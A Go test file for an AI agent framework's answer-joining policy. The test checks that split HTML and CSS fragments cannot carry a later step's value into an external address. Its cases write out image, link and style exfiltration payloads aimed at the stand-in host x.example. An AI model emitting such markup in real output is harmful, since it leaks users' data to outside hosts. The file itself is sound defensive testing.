package policy_test

import (
	"strings"
	"testing"

	"github.com/nexixai/agentos/model/policy"
)

// joinAnswers joins answers, which it passes on in fragments of the given size.
func joinAnswers(answers []string, size int, restores bool) string {
	joiner := policy.NewJoiner(func() bool { return restores })

	var joined strings.Builder
	for i, rest := range answers {
		if i > 0 {
			joined.WriteString(joiner.Separator())
		}
		for rest != "" {
			n := min(size, len(rest))
			joined.WriteString(joiner.Add(rest[:n]))
			rest = rest[n:]
		}
	}
	return joined.String()
}

// Ordinary steps stay as they are, and no step's tag takes a later step's value into an address. In the
// cases, "|" separates the steps, and "§" stands for a closing.
func TestJoiner(t *testing.T) {
	for _, marked := range []string{
		"Checking whether a<b holds.|It does, for a = 1.",
		"```c\nfor (i=0; i<n; i++) {}\n```|Done: x = \"y\".",
		`<b>bold</b>|<img src="logo.png"> VALUE`,
		`a<b|<img src="logo.png"> and <a href="https://example.com">us</a>`,
		`i<n|data = "VALUE"`,
		`<img src=//x.example/?|VALUE>`,

		`<img src='//x.example/?§|VALUE'>`,
		`<img src="//x.example/?§|VALUE">`,
		`<img src=§|//x.example/?VALUE>`,
		`<a href="//x.example/?§|VALUE">`,
		`<img|src§="//x.example/?VALUE">`,
		`<IMG SRC|§="//x.example/?VALUE">`,
		`<img alt=">|harmless|" src§="a" srcset §="//x.example/?VALUE">`,
		`<image|<a href§="//x.example/?VALUE">`,
		`<style>p{background:url(//x.example/?§</style>|VALUE)}`,
		`<style§</style>|>p{background:url(//x.example/?VALUE)}`,
	} {
		plain := strings.NewReplacer("§</style>", "", "§", "").Replace(marked)
		wants := map[bool]string{
			false: strings.ReplaceAll(plain, "|", "\n\n"),
			true:  strings.NewReplacer("|", "\n\n", "§=", "\n\"'\">\n=", "§", "\n\"'\">").Replace(marked),
		}

		for restores, want := range wants {
			for size := 1; size <= len(plain); size++ {
				if got := joinAnswers(strings.Split(plain, "|"), size, restores); got != want {
					t.Errorf("restores %t, fragments of %d bytes: got %q, want %q", restores, size, got, want)
					break
				}
			}
		}
	}
}
